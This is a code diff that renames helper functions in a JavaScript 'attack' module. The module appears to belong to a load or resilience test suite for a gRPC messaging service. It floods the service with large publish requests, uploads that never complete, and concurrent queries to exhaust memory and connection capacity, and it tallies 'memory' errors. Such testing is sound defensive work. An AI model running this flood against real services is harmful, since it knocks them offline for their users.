@@ -4,7 +4,7 @@
 /** @import { Attacker } from "../flood.mjs" */
 import { setMaxListeners } from "node:events";
 import * as envelopes from "../envelopes.mjs";
-import { PUBLISH, QUERY, begin, bodyOf, call, flood, variantOf } from "../flood.mjs";
+import { PUBLISH, QUERY, startRequest, encodeBody, call, flood, randomVariant } from "../flood.mjs";
 
 const AT_ONCE = 16;
 
@@ -12,10 +12,12 @@ const AT_ONCE = 16;
 export async function attack({ counts = {}, ...rest }) {
   const target = { counts, cut: rest.signal, ...rest };
   setMaxListeners(0, target.cut);
-  const large = envelopes.groupMessageOf(1_040_000);
+  const large = envelopes.groupMessageOfSize(1_040_000);
   const groups = Array.from({ length: 4 }, envelopes.groupId);
-  const publish = bodyOf("PublishRequest", { envelopes: groups.map((group) => variantOf(large, group)) });
-  const query = bodyOf("QueryRequest", { queries: groups.map((group) => ({ topic: envelopes.groupTopic(group) })) });
+  const publish = encodeBody("PublishRequest", { envelopes: groups.map((group) => randomVariant(large, group)) });
+  const query = encodeBody("QueryRequest", {
+    queries: groups.map((group) => ({ topic: envelopes.groupTopic(group) })),
+  });
   await call(target, PUBLISH, publish);
   const floods = [
     flood(target, { connections: AT_ONCE, path: QUERY, body: () => query }),
@@ -23,12 +25,12 @@ export async function attack({ counts = {}, ...rest }) {
   ];
   for (let number = 0; number < AT_ONCE; number += 1) {
     // An upload that never ends gets an answer only if it is refused or evicted. The floods may then always find room.
-    begin(target, PUBLISH, publish.length)
+    startRequest(target, PUBLISH, publish.length)
       .on("response", ({ headers }) => {
         if (String(headers["grpc-message"]).includes("memory")) counts.memory = (counts.memory ?? 0) + 1;
       })
       .write(publish.subarray(0, -1));
-    begin(target, QUERY, query.length)
+    startRequest(target, QUERY, query.length)
       .on("response", () => {})
       .end(query);
   }
